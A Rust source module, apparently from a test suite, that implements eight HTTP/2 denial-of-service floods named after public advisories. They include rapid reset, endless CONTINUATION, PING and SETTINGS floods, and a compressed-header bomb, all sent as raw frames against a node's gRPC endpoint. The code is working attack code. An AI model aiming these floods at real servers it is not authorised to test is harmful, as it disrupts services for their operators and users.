//! Floods of frames, each of them valid by itself.

use rustls::ClientConfig;

use super::frames::{
    CONTINUATION, DATA, END_HEADERS, FrameConnection, HEADERS, PING, RST_STREAM, SETTINGS,
    WINDOW_UPDATE, frame, request_headers,
};

/// An attack on HTTP/2 itself.
pub struct Attack {
    /// What it is called, and after which advisory.
    pub name: &'static str,
    /// Whether the attacker reads the replies.
    reads_replies: bool,
    /// What is sent in each round.
    round: fn(u32) -> Vec<u8>,
}

pub const ATTACKS: [Attack; 8] = [
    Attack {
        name: "rapid reset (CVE-2023-44487, RUSTSEC-2023-0034)",
        reads_replies: true,
        round: |round| [open_stream(round), reset_stream(round)].concat(),
    },
    Attack {
        name: "rapid reset without reading (RUSTSEC-2024-0003)",
        reads_replies: false,
        round: |round| [open_stream(round), reset_stream(round)].concat(),
    },
    Attack {
        name: "endless CONTINUATION (RUSTSEC-2024-0332)",
        reads_replies: true,
        round: |round| match round {
            0 => frame(HEADERS, 0, 1, &request_headers(PATH)),
            _ => frame(CONTINUATION, 0, 1, &long_header()),
        },
    },
    Attack {
        name: "empty DATA without end (RUSTSEC-2026-0258)",
        reads_replies: true,
        round: |round| match round {
            0 => open_stream(0),
            _ => frame(DATA, 0, 1, &[]).repeat(20),
        },
    },
    Attack {
        // A window that grows by nothing is an error of the stream, which the server resets.
        name: "resets that the server is made to send (CVE-2025-8671)",
        reads_replies: true,
        round: |round| {
            let nothing = frame(WINDOW_UPDATE, 0, stream_id(round), &[0; 4]);
            [open_stream(round), nothing].concat()
        },
    },
    Attack {
        name: "PING without reading (CVE-2019-9512)",
        reads_replies: false,
        round: |_| frame(PING, 0, 0, &[0; 8]).repeat(10),
    },
    Attack {
        name: "SETTINGS without reading (CVE-2019-9515)",
        reads_replies: false,
        round: |_| frame(SETTINGS, 0, 0, &[]).repeat(10),
    },
    Attack {
        // One entry of the dynamic table, named again and again by one byte each.
        name: "a bomb of compressed headers (CVE-2016-6581)",
        reads_replies: true,
        round: |round| {
            let mut block = request_headers(PATH);
            block.extend(indexed_header());
            block.extend([0xbe].repeat(8_000));
            frame(HEADERS, END_HEADERS, stream_id(round), &block)
        },
    },
];

impl Attack {
    /// Sends up to `rounds` rounds, until the node accepts no more; returns how many.
    pub async fn run(&self, address: &str, config: ClientConfig, rounds: u32) -> u32 {
        let mut frames = FrameConnection::connect(address, config, self.reads_replies).await;
        let mut sent = 0;
        while sent < rounds {
            // Without reading, the buffers on the way fill up: then nothing more can be sent.
            let round = (self.round)(sent);
            match tokio::time::timeout(SEND_TIMEOUT, frames.send(&round)).await {
                Ok(Ok(())) => sent += 1,
                Ok(Err(_)) | Err(_) => break,
            }
        }
        frames.end().await;
        sent
    }
}

/// The stream of a round: clients' have odd numbers.
fn stream_id(round: u32) -> u32 {
    2 * round + 1
}

fn open_stream(round: u32) -> Vec<u8> {
    frame(
        HEADERS,
        END_HEADERS,
        stream_id(round),
        &request_headers(PATH),
    )
}

fn reset_stream(round: u32) -> Vec<u8> {
    const CANCEL: [u8; 4] = [0, 0, 0, 8];
    frame(RST_STREAM, 0, stream_id(round), &CANCEL)
}

/// A header of a kilobyte that is put into no table.
fn long_header() -> Vec<u8> {
    // The length 1000 is 127 and 873 more, in groups of seven bits.
    [&[0, 1, b'x', 127, 0xe9, 0x06][..], &[b'y'; 1000]].concat()
}

/// A header of a kilobyte that is put into the dynamic table, as its entry 62.
fn indexed_header() -> Vec<u8> {
    let mut header = long_header();
    header[0] = 0x40;
    header
}

const PATH: &str = "/ward.v1.ClusterService/GetClusterStatus";

/// After this time without progress the node accepts nothing more.
const SEND_TIMEOUT: std::time::Duration = std::time::Duration::from_secs(2);
